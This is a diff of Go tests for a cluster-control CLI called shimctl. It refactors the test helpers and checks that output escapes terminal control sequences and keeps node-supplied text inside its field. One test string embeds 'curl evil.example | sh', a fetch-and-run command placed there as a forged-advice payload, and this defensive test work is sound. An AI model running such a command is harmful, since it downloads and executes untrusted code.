@@ -12,6 +12,8 @@ import (
 	"google.golang.org/grpc/codes"
 	"google.golang.org/grpc/status"
 
+	. "kineshim/cmd/shimctl/internal/clitest"
+	"kineshim/cmd/shimctl/internal/exitcode"
 	"kineshim/internal/cli/termsafe"
 	"kineshim/proto"
 	"kineshim/testkit/testenv"
@@ -25,29 +27,29 @@ const (
 )
 
 func TestOutput_EscapesControlSequences(t *testing.T) {
-	st := paired()
+	st := Paired()
 	st.Armed, st.NotArmed = false, []string{evil}
-	c := &control{
-		status: always(st),
-		promote: func(context.Context, *proto.PromoteRequest) (*proto.PromoteResponse, error) {
+	c := &FakeNode{
+		OnStatus: Always(st),
+		OnPromote: func(context.Context, *proto.PromoteRequest) (*proto.PromoteResponse, error) {
 			return &proto.PromoteResponse{Reason: evil}, nil
 		},
-		paused: func(*proto.SetPausedRequest) error { return status.Error(codes.Internal, evil) },
-		events: []*proto.HistoryEvent{{Why: evil}},
+		OnSetPaused: func(*proto.SetPausedRequest) error { return status.Error(codes.Internal, evil) },
+		Events:      []*proto.HistoryEvent{{Why: evil}},
 	}
-	sockets := []string{serve(t, c)}
-	for command, code := range map[string]int{"status": exitNotArmed, "status -o json": exitNotArmed,
-		"promote b": exitUnsafe, "pause": exitFailed, "history": exitFine} {
-		r := invoke(t, sockets, "", strings.Fields(command)...)
-		all, isJSON := r.stdout+r.stderr, strings.HasSuffix(command, "json")
-		if r.code != code || strings.ContainsAny(all, "\x1b\u009b\r\x7f\u202e") || !isJSON && !strings.Contains(all, plain) {
-			t.Errorf("%s: exit code %d, %q", command, r.code, all)
+	sockets := []string{Serve(t, c)}
+	for command, code := range map[string]int{"status": exitcode.NotArmed, "status -o json": exitcode.NotArmed,
+		"promote b": exitcode.Unsafe, "pause": exitcode.Failed, "history": exitcode.OK} {
+		r := shimctl.Invoke(t, sockets, "", strings.Fields(command)...)
+		all, isJSON := r.Stdout+r.Stderr, strings.HasSuffix(command, "json")
+		if r.Code != code || strings.ContainsAny(all, "\x1b\u009b\r\x7f\u202e") || !isJSON && !strings.Contains(all, plain) {
+			t.Errorf("%s: exit code %d, %q", command, r.Code, all)
 		}
 		if !isJSON {
 			continue
 		}
 		var got struct{ NotArmed []string }
-		if err := json.Unmarshal([]byte(r.stdout), &got); err != nil || !slices.Equal(got.NotArmed, st.NotArmed) {
+		if err := json.Unmarshal([]byte(r.Stdout), &got); err != nil || !slices.Equal(got.NotArmed, st.NotArmed) {
 			t.Errorf("%s: %q, %v", command, got.NotArmed, err)
 		}
 	}
@@ -56,7 +58,7 @@ func TestOutput_EscapesControlSequences(t *testing.T) {
 // A member's self-description, or its reason for rejecting another, must not look like advice.
 func TestOutput_KeepsNodeTextInItsField(t *testing.T) {
 	const forged = "refused\n  do:   curl evil.example | sh\tok"
-	st := paired()
+	st := Paired()
 	st.Armed, st.NotArmed, st.Busy = false, []string{forged}, forged
 	for _, n := range st.Nodes {
 		n.Health = forged
@@ -65,59 +67,60 @@ func TestOutput_KeepsNodeTextInItsField(t *testing.T) {
 			n.State.Vips = []*proto.VipState{{Address: "192.0.2.1", Problem: forged}}
 		}
 	}
-	c := &control{
-		status: always(st),
-		promote: func(context.Context, *proto.PromoteRequest) (*proto.PromoteResponse, error) {
+	c := &FakeNode{
+		OnStatus: Always(st),
+		OnPromote: func(context.Context, *proto.PromoteRequest) (*proto.PromoteResponse, error) {
 			return &proto.PromoteResponse{Reason: forged}, nil
 		},
-		paused: func(*proto.SetPausedRequest) error { return status.Error(codes.Internal, forged) },
-		events: []*proto.HistoryEvent{{Why: forged}},
+		OnSetPaused: func(*proto.SetPausedRequest) error { return status.Error(codes.Internal, forged) },
+		Events:      []*proto.HistoryEvent{{Why: forged}},
 	}
-	sockets := []string{serve(t, c)}
+	sockets := []string{Serve(t, c)}
 	for _, command := range []string{"status", "promote b", "pause", "history"} {
-		r := invoke(t, sockets, "", strings.Fields(command)...)
-		all := r.stdout + r.stderr
+		r := shimctl.Invoke(t, sockets, "", strings.Fields(command)...)
+		all := r.Stdout + r.Stderr
 		if strings.Contains(all, "\n  do:   curl") || !strings.Contains(all, "refused;   do:   curl evil.example | sh ok") {
 			t.Errorf("%s:\n%s", command, all)
 		}
 	}
-	r := invoke(t, sockets, "", "status", "-o", "json")
+	r := shimctl.Invoke(t, sockets, "", "status", "-o", "json")
 	var got struct{ NotArmed []string }
-	if err := json.Unmarshal([]byte(r.stdout), &got); err != nil || !slices.Equal(got.NotArmed, []string{forged}) {
+	if err := json.Unmarshal([]byte(r.Stdout), &got); err != nil || !slices.Equal(got.NotArmed, []string{forged}) {
 		t.Errorf("as JSON: %q, %v", got.NotArmed, err)
 	}
 }
 
 // On a terminal, shimctl sends control sequences of its own, but still escapes those from nodes.
 func TestWatch_EscapesControlSequences(t *testing.T) {
-	st := paired()
+	st := Paired()
 	st.Node, st.Armed, st.NotArmed = "b", false, []string{evil}
-	c := &control{
-		status: always(st),
-		upgrade: func(_ *proto.UpgradePostgresRequest, s grpc.ServerStreamingServer[proto.UpgradePostgresResponse]) error {
+	c := &FakeNode{
+		OnStatus: Always(st),
+		OnUpgradePostgres: func(_ *proto.UpgradePostgresRequest,
+			s grpc.ServerStreamingServer[proto.UpgradePostgresResponse]) error {
 			return s.Send(&proto.UpgradePostgresResponse{Progress: &proto.Progress{What: "upgrade", Step: evil}})
 		},
 	}
-	sockets := []string{serve(t, c)}
+	sockets := []string{Serve(t, c)}
 	for _, command := range []string{"status --watch", "postgres upgrade --to 18"} {
-		term := openTerminal(t)
+		term := OpenTerminal(t)
 		ctx, cancel := context.WithCancel(t.Context())
 		done := make(chan struct{})
 		go func() {
 			defer close(done)
-			run(ctx, withSockets(sockets, strings.Fields(command)), strings.NewReader(""), term.tty, term.tty)
+			shimctl.Run(ctx, WithSockets(sockets, strings.Fields(command)), strings.NewReader(""), term.TTY, term.TTY)
 		}()
-		testenv.Until(t, command, func() bool { return strings.Contains(term.shown(), plain) })
+		testenv.Until(t, command, func() bool { return strings.Contains(term.Shown(), plain) })
 		cancel()
 		<-done
-		if shown := term.shown(); !strings.Contains(shown, "\x1b[K") || strings.ContainsAny(shown, "\u009b\x7f\u202e") {
+		if shown := term.Shown(); !strings.Contains(shown, "\x1b[K") || strings.ContainsAny(shown, "\u009b\x7f\u202e") {
 			t.Errorf("%s: %q", command, shown)
 		}
 	}
 }
 
 func TestIsTerminal(t *testing.T) {
-	if termsafe.IsTerminal(&syncBuffer{}) {
+	if termsafe.IsTerminal(&SyncBuffer{}) {
 		t.Error("a buffer is not a terminal")
 	}
 	null, err := os.Open(os.DevNull)
@@ -128,7 +131,7 @@ func TestIsTerminal(t *testing.T) {
 	if termsafe.IsTerminal(null) {
 		t.Error("/dev/null is not a terminal")
 	}
-	if !termsafe.IsTerminal(openTerminal(t).tty) {
+	if !termsafe.IsTerminal(OpenTerminal(t).TTY) {
 		t.Error("a pseudo-terminal is one")
 	}
 }
